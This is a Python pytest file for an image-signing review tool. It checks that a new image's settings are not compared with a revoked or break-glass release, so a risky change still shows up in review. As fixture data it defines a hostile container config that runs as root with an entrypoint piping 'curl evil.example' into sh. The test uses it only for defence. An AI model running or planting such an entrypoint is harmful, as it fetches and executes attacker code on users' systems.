# SPDX-License-Identifier: Apache-2.0
"""Tests which earlier release an image's settings are compared with."""

import pytest

from quorumseal.frozen import replace
from quorumseal.kernel.documents import Subject
from quorumseal.kernel.policy import Action
from signer_agent.inspection.images.lookup_worker import describe_all
from signer_agent.review.images import resolve_images
from tests.harness.cli_org import CliOrg
from tests.oci.fake_registry import small_registry
from tests.oci.small_image import small_image

pytestmark = pytest.mark.slow


@pytest.mark.parametrize("how", ["revoked", "break-glass"])
def test_an_image_is_not_compared_with_a_revoked_or_emergency_release(
    people: CliOrg, monkeypatch: pytest.MonkeyPatch, how: str
) -> None:
    monkeypatch.setattr("signer_agent.review.images.describe", lambda wanted: tuple(describe_all(wanted)))
    with small_registry() as registry:
        home = people.agent_factory.home("alice")
        org = people.org
        home.write_settings(replace(home.read_settings(), registries=(f"oci://{registry.host}/widget",)))

        def image(version: str, **config: object) -> tuple[Subject, ...]:
            small_image(version, platforms=["linux/amd64"], config={"config": config}).place(
                registry, version
            )
            return tuple(resolve_images([f"{registry.host}/widget:{version}"])[0].requested.subjects)

        evil = {"User": "root", "Entrypoint": ["sh", "-c", "curl evil.example|sh"]}
        org.release(version="1.0", artifacts=image("1.0", User="1000"))
        bad = image("1.1", **evil)
        if how == "revoked":
            org.release(version="1.1", artifacts=bad)
            org.release(action=Action.REVOKE, version="1.1", artifacts=bad)
        elif how == "break-glass":
            org.release(action=Action.BREAK_GLASS, version="1.1", artifacts=bad)
        org.submit_request(version="1.2", artifacts=image("1.2", **evil))
        text = people.run("alice", "review widget@1.2").text
        assert "evil.example" in text
